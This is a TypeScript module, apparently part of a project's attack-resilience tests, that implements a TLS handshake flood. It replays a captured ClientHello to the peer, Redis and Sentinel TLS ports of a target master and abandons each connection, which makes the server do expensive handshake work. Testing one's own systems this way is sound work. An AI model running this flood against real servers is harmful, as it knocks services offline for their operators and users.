import { once } from 'node:events'
import { type AddressInfo, createServer, type Socket } from 'node:net'
import { setTimeout as pause } from 'node:timers/promises'
import { connect } from 'node:tls'
import { PEER_PORT } from '../../../src/protocol/cluster/peer.ts'
import { REDIS_PORT, SENTINEL_PORT } from '../../../src/store/client/constants.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

const HANDSHAKES_PER_ROUND = 20

/** Captures a ClientHello. Replaying it costs the client nothing and the server a signature. */
async function captureClientHello(): Promise<Buffer> {
  const server = createServer().listen(0, '127.0.0.1')
  await once(server, 'listening')
  const client = connect({ host: '127.0.0.1', port: (server.address() as AddressInfo).port })
  client.on('error', () => {})
  const [socket] = (await once(server, 'connection')) as [Socket]
  const [hello] = (await once(socket, 'data')) as [Buffer]
  client.destroy()
  socket.destroy()
  server.close()
  return hello
}

/** Starts and abandons handshakes on every TLS port of the master. */
export async function runTlsFlood(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const [host = ''] = servers
  const hello = await captureClientHello()
  const ports = [PEER_PORT, REDIS_PORT, SENTINEL_PORT]
  sockets.tlsPorts = []
  while (!sockets.isExpired) {
    for (const port of ports)
      for (let i = 0; i < HANDSHAKES_PER_ROUND; i++)
        sockets.open(host, port, true, (socket) => {
          socket.write(hello)
          socket.once('data', () => socket.destroy())
        })
    await pause(20)
  }
}
